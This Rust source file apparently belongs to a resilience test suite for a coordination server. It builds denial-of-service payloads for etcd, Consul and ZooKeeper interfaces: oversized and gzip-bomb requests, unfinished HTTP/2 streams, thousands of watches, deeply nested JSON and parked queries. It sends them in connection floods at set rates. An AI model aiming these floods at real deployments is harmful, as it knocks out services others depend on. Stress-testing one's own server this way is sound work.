//! The attacks. Each sends the same bytes on one new connection after another, and reads nothing.

use std::collections::VecDeque;
use std::io::Write;
use std::net::{SocketAddr, TcpStream};
use std::time::{Duration, Instant};

use flate2::Compression;
use flate2::write::GzEncoder;
use quorate_realms::tree::ops::op;
use quorate_wire::client::Grpc;
use quorate_wire::hpack;
use quorate_wire::http2::{frame, put_head};
use quorate_wire::protobuf::put_number;
use serde_json::json;

use crate::clients::{LOGIN, PUT, RANGE, SECRET, USER_ADD, http, multi, pair, record};
use crate::support::keeper::Keeper;

pub struct Attack {
    pub name: &'static str,
    pub door: &'static str,
    /// New connections per second, at most. Each stays open for about `HOLD_SECONDS`.
    pub rate: u32,
    bytes: Vec<u8>,
}

const HOLD_SECONDS: u32 = 10;

impl Attack {
    /// Returns the numbers of connections and of bytes sent.
    pub fn run(&self, at: SocketAddr, until: Instant) -> (u32, usize) {
        let (mut open, mut count, mut sent) = (VecDeque::new(), 0, 0);
        while Instant::now() < until {
            let next = Instant::now() + Duration::from_secs(1) / self.rate;
            let stream = match self.door {
                "zk" => Keeper::connect(at).map(Keeper::into_stream),
                _ => TcpStream::connect_timeout(&at, Duration::from_secs(1)).ok(),
            };
            if let Some(mut stream) = stream {
                stream.set_write_timeout(Some(Duration::from_secs(1))).unwrap();
                let is_sent = |part: &&[u8]| Instant::now() < until && stream.write_all(part).is_ok();
                sent += self.bytes.chunks(64 << 10).take_while(is_sent).map(<[u8]>::len).sum::<usize>();
                open.push_back(stream);
                count += 1;
                if count > self.rate * HOLD_SECONDS {
                    open.pop_front();
                }
            }
            std::thread::sleep(next.saturating_duration_since(Instant::now()));
        }
        (count, sent)
    }
}

/// A connection with `count` calls. `body` writes the frames that follow the headers of each.
fn streams(token: &[u8], path: &str, count: usize, body: impl Fn(&mut Grpc, &mut Vec<u8>, u32)) -> Vec<u8> {
    let (mut grpc, mut header) = (Grpc::default(), Vec::new());
    grpc.token = token.to_vec();
    hpack::put(&mut header, (0, b"grpc-encoding"), b"gzip");
    let mut out = grpc.connect();
    for _ in 0..count {
        let flags = out.len() + 4;
        let stream = grpc.begin(&mut out, path);
        out[flags] &= !frame::END_HEADERS;
        put_head(&mut out, header.len(), frame::CONTINUATION, frame::END_HEADERS, stream);
        out.extend_from_slice(&header);
        body(&mut grpc, &mut out, stream);
    }
    out
}

fn calls(token: &[u8], path: &str, count: usize, message: &[u8]) -> Vec<u8> {
    streams(token, path, count, |grpc, out, stream| grpc.say(out, stream, message, true))
}

fn compressed(token: &[u8], path: &str, count: usize, message: &[u8]) -> Vec<u8> {
    let mut encoder = GzEncoder::new(Vec::new(), Compression::default());
    encoder.write_all(message).unwrap();
    let packed = encoder.finish().unwrap();
    streams(token, path, count, |grpc, out, stream| {
        let flag = out.len() + frame::HEAD;
        grpc.say(out, stream, &packed, true);
        out[flag] = 1;
    })
}

fn zk(code: i32, record: &[u8]) -> Vec<u8> {
    [&[record.len() as i32 + 8, 1, code].map(i32::to_be_bytes).concat(), record].concat()
}

pub fn all(token: &[u8]) -> Vec<Attack> {
    let doors = [("etcd", on_etcd(token)), ("consul", on_consul()), ("zk", on_zookeeper())];
    let of_door = |(door, list): (_, List)| {
        list.into_iter().map(move |(name, rate, bytes)| Attack { name, door, rate, bytes })
    };
    doors.into_iter().flat_map(of_door).collect()
}

/// The name, the rate and the bytes of each attack.
type List = Vec<(&'static str, u32, Vec<u8>)>;

fn on_etcd(token: &[u8]) -> List {
    let huge = vec![b'x'; (2 << 20) - 16];
    let unfinished = streams(b"", PUT, 60, |grpc, out, stream| {
        grpc.say(out, stream, &vec![0; (2 << 20) - 5], false);
        out.truncate(out.len() - frame::HEAD - frame::SIZE_MAX);
    });
    let watch = pair(&pair(&[b'w'; 1000], b""), b"");
    let watches = streams(token, "/etcdserverpb.Watch/Watch", 1, |grpc, out, stream| {
        (0..10_000).for_each(|_| grpc.say(out, stream, &watch, false));
    });
    let mut sorted = pair(b"big/", b"big0");
    put_number(&mut sorted, 3, 1); // The limit.
    put_number(&mut sorted, 6, 3); // Sort by the revision of the last change.
    vec![
        ("huge login", 5, compressed(b"", LOGIN, 1, &pair(&huge, b""))),
        ("long role name", 5, calls(token, "/etcdserverpb.Auth/RoleAdd", 1, &pair(&huge[..33_000], b""))),
        ("unfinished messages", 1, unfinished),
        ("gzip", 1, compressed(b"", PUT, 400, &pair(b"k", &huge))),
        ("new users", 1, calls(b"", USER_ADD, 1000, &pair(b"user", b"password"))),
        ("etcd watches", 1, watches),
        ("unread ranges", 1, calls(token, RANGE, 1000, &pair(b"big/0", b""))),
        ("sorted ranges", 1, calls(token, RANGE, 24, &sorted)),
    ]
}

fn on_consul() -> List {
    let node =
        json!({"Node": "n".repeat(4000), "Address": "127.0.0.1", "Checks": vec![json!({"Name": "c"}); 600]});
    let query = json!({"Name": "q".repeat(33_000), "Service": {"Service": "web"}});
    let trees = |prefix: &str, last: &str| {
        let mut all = vec![json!({"KV": {"Verb": "get-tree", "Key": prefix}}); 127];
        all.push(json!({"KV": {"Verb": last, "Key": "key"}}));
        json!(all).to_string()
    };
    let deep = format!(r#"[{{"X":{}{}0{}}}]"#, "[".repeat(120), "0,".repeat(100_000), "]".repeat(120));
    let parked = "GET /v1/kv/key?index=999999999&wait=60s";
    vec![
        ("huge registration", 5, http("PUT /v1/catalog/register", SECRET, &node.to_string())),
        ("long query name", 5, http("POST /v1/query", SECRET, &query.to_string())),
        ("reading transaction", 2, http("PUT /v1/txn", SECRET, &trees("big/", "get-tree"))),
        ("writing transaction", 2, http("PUT /v1/txn", SECRET, &trees("big/", "set"))),
        ("denied transaction", 5, http("PUT /v1/txn", "", &trees("many/", "set"))),
        ("pretty", 2, http("POST /v1/internal/acl/authorize?pretty", "", &deep)),
        ("template", 5, http(&format!("GET /v1/query/{}/execute", "t".repeat(10_000)), "", "")),
        ("parked queries", 30, http(parked, SECRET, &"x".repeat(200_000))),
        ("unread values", 10, http("GET /v1/kv/big/0", SECRET, "").repeat(10_000)),
    ]
}

fn on_zookeeper() -> List {
    let most = i32::MAX.to_be_bytes();
    let removal =
        multi([(op::REMOVE_RECURSIVE, record("/many", &most)), (op::CHECK, record("/none", &most))]);
    let watch = |n| zk(op::EXISTS, &record(&format!("/{n:04000}"), &[1]));
    vec![
        ("failing removal", 2, zk(op::MULTI, &removal)),
        ("zk watches", 1, (0..5000).flat_map(watch).collect()),
        ("unread znodes", 1, zk(op::GET_DATA, &record("/big", &[0])).repeat(1000)),
    ]
}
